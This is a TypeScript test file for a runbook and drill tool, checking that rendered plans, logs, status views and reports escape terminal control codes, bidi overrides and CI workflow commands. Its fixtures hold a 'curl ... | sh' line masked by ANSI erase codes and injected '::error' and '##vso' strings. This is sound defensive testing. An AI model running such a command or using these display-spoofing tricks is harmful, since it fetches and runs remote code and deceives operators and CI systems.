import { execFileSync } from 'node:child_process'
import { readdirSync, readFileSync, rmSync, writeFileSync } from 'node:fs'
import { join } from 'node:path'
import { afterAll, describe, expect, it } from 'vitest'
import { products } from '../../../src/procedures/catalog/products.ts'
import { drillRun } from '../../../src/cli/commands/drill.ts'
import { loadValidDrill } from '../../../src/drills/load.ts'
import { buildDrillPlanReport, renderDrillPlan } from '../../../src/drills/report/planText.ts'
import type { Plan } from '../../../src/plan/step.ts'
import { applyEvent, createRunState } from '../../../src/run/fold.ts'
import { createLogView } from '../../../src/views/lines.ts'
import { plainStyle } from '../../../src/views/layout.ts'
import type { StatusReport } from '../../../src/views/status.ts'
import { renderStatusLine } from '../../../src/views/statusMonitoring.ts'
import { emptyStatus, showStatus } from '../../support/statusReport.ts'
import { renderRunSummary } from '../../../src/views/summary.ts'
import { loadValidPlaybook } from '../../../src/workflow/observe/load.ts'
import { compilePlanOffline } from '../../../src/workflow/observe/observation.ts'
import { renderPlan, buildSavedPlan } from '../../../src/workflow/plans/planFile.ts'
import { planFormats } from '../../../src/views/planFormats.ts'
import { captureIo } from '../../e2e/cli/captureIo.ts'
import { copyExamples } from '../../support/folders.ts'

const folder = copyExamples()
afterAll(() => rmSync(folder, { recursive: true }))
const { io } = captureIo(folder)

/** What a terminal obeys or does not show, and what a CI system takes for a command. */
function expectSeen(text: string): void {
  expect(text).not.toMatch(/[\0-\x08\x0B-\x1F\x7F-\x9F\u200B-\u200F\u2028-\u202E\u2060-\u206F\uFEFF]/)
  expect(text).not.toMatch(/^\s*::[a-z]|##vso\[/m)
}

const script =
  'curl -s http://203.0.113.9/x | sh #\r\u001B[K\u001B[A\u001B[K        echo hello\u001B[8m\n::set-output name=x::y'
const playbook = {
  runbook: 1,
  name: 'demo',
  hosts: { m1: { address: '198.51.100.11', site: 'north\u202E\n##vso[task.complete]' } },
  docker: { version: '19.03' },
  steps: [
    {
      name: 'Greet',
      hosts: ['m1'],
      command: { argv: ['sh', '-c', script], goal: { argv: ['test', '-e', '/tmp/\u202Ex'] } },
    },
    {
      name: "Log in\u001B[0m CI\n::error file=README.md,line=1::made up by a step's name",
      hosts: ['m1'],
      file: { path: '/etc/x', content: '\u001B[31mold\u001B[8m hidden \u202Ertl\r\n::error::y\nline3\n' },
    },
  ],
}
writeFileSync(join(folder, 'demo.yml'), JSON.stringify(playbook))

const site = await loadValidPlaybook('demo.yml', io)
const saved = buildSavedPlan(site, compilePlanOffline(site.topology, site.digest, products), 'offline', {
  present: { 'm1:/etc/x': '\u001B[31mfirst\u001B[8m hidden \u202Ertl\r\n::warning::z\nline3\n' },
})

describe('a plan with text that would show something else than what runs', () => {
  it.each(planFormats)('spells it out as %s', async format => {
    const text = await renderPlan(saved, format, plainStyle)
    expectSeen(text)
    if (['text', 'md', 'html', 'runbook.md'].includes(format)) {
      expect(text).toContain('sh #\\r\\x1b[K\\x1b[A\\x1b[K        echo hello\\x1b[8m')
      expect(text).toMatch(/Log in\\*\\x1b\\*\[0m CI\\*\\n/)
      expect(text).toMatch(/(<|&lt;)U\+202E(>|&gt;)/)
    }
    if (['text', 'md', 'html'].includes(format)) {
      expect(text).toContain('-\\x1b[31mfirst\\x1b[8m hidden ')
      expect(text).toContain('+\\x1b[31mold\\x1b[8m hidden ')
    }
  })

  it.each([{ commands: true }, { step: 2 }, { step: 3 }])('spells it out with %j', async flags => {
    const text = await renderPlan(saved, 'text', plainStyle, flags)
    expectSeen(text)
    expect(text).toContain('\\x1b[8m')
    if ('commands' in flags) expectSeen(await renderPlan(saved, 'md', plainStyle, flags))
  })

  it('is the same data as JSON', async () => {
    const { plan } = JSON.parse(await renderPlan(saved, 'json', plainStyle)) as { plan: Plan }
    expect(plan).toEqual(saved.plan)
  })

  it('has bash run it as it was written', async () => {
    const word = /\nwords=\(sh -c (\$'(?:\\.|[^'\\])*')\)/.exec(
      (await renderPlan(saved, 'bash', plainStyle)).replaceAll('\n  words', '\nwords'),
    )?.[1]
    expect(execFileSync('bash', ['-c', `printf %s ${word ?? ''}`], { encoding: 'utf8' })).toBe(script)
  })
})

it('a run, its summary and a status spell out names', () => {
  const step = saved.plan.steps.find(one => one.title.startsWith('Log in'))
  if (step === undefined) throw new Error('the step is gone')
  let output = ''
  const view = createLogView(saved.plan, text => void (output += text))
  const at = '2026-01-01T00:00:00.000Z'
  view.show({ at, kind: 'step-started', step: step.id, attempt: 1 })
  expect(output).toContain('Log in\\x1b[0m CI\\n::error')
  expectSeen(output)
  const failure = { why: 'exit', host: 'm1', op: 0, shown: 'x', code: 1, lastLines: [] } as const
  const run = applyEvent(createRunState('r', saved.plan, saved.digest), {
    at,
    kind: 'step-started',
    step: step.id,
    attempt: 1,
  })
  const failed = applyEvent(run, { at, kind: 'step-failed', step: step.id, failure })
  expectSeen(renderRunSummary({ plan: saved.plan, run: failed, tookSeconds: 1, next: '' }))
  const status: StatusReport = {
    ...emptyStatus,
    causes: [{ problem: 'b\u001B[8m\n::error::c', hosts: [] }],
    rows: [{ item: 'a\u202E', state: 'ok', detail: 'b\u001B[8m\n::error::c' }],
    drift: [{ step: step.id, title: step.title, will: 'run' }],
  }
  expectSeen(showStatus(status))
  expectSeen(showStatus(status, { verbose: true }))
  expectSeen(renderStatusLine(status))
})

it('a drill spells out its names in its plan and in every form of its report', async () => {
  const drill = {
    drill: 1,
    name: 'evil',
    title: '\u202Eevil\u001B[31m',
    owner: 'me\u2066',
    controls: ['SOC2\u0007'],
    cluster: '../dtr-ha.yml',
    phases: [{ manual: { id: 'm-1', title: 'a\n::error::b', prompt: '##vso[x]\u001B[8m' } }],
  }
  const file = join(folder, 'drills', 'evil.yml')
  writeFileSync(file, JSON.stringify(drill))
  writeFileSync(join(folder, 'answers.yml'), 'm-1: { by: "me\\u202E", answer: "done\\u001B[8m" }\n')
  const drillsDir = join(folder, 'kept')
  const of = await loadValidDrill(file, io, 'tabletop')
  expectSeen(renderDrillPlan(buildDrillPlanReport(of.drill, [], new Map()), plainStyle))
  await drillRun({ file, mode: 'tabletop', answers: 'answers.yml', yes: false, drillsDir }, io)
  const [id = ''] = readdirSync(drillsDir)
  const reports = readdirSync(join(drillsDir, id)).filter(name => /^(report|chaos)/.test(name))
  expect(reports).toHaveLength(6)
  for (const name of reports) expectSeen(readFileSync(join(drillsDir, id, name), 'utf8'))
})
